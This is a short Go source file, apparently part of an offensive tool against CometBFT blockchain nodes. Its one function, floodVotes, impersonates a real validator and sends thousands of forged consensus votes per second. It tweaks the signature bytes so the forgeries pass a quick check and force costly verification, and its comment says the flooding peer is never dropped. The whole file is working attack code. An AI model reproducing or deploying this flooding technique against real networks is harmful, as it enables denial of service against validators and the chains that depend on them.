package stranger

import (
	"time"

	"github.com/cometbft/cometbft/crypto/ed25519"
	consensusproto "github.com/cometbft/cometbft/proto/tendermint/consensus"
)

// floodVotes sends thousands of votes a second in a true validator's name. CometBFT queues, logs and verifies each, and drops nobody for it.
func floodVotes(r *peerRaid) {
	r.every(10*time.Millisecond, func() {
		vote := inventedVote(r.height())
		vote.Round, vote.ValidatorAddress = r.currentView().step.Round+1, ed25519.PubKey(r.campaign.scout.latest.Load().anyValidator()).Address()
		vote.Signature[63] &= 0x0f // or it is refused at a glance
		for range 25 {
			r.send(voteChannel, wrap(&consensusproto.Vote{Vote: vote}))
		}
	})
}
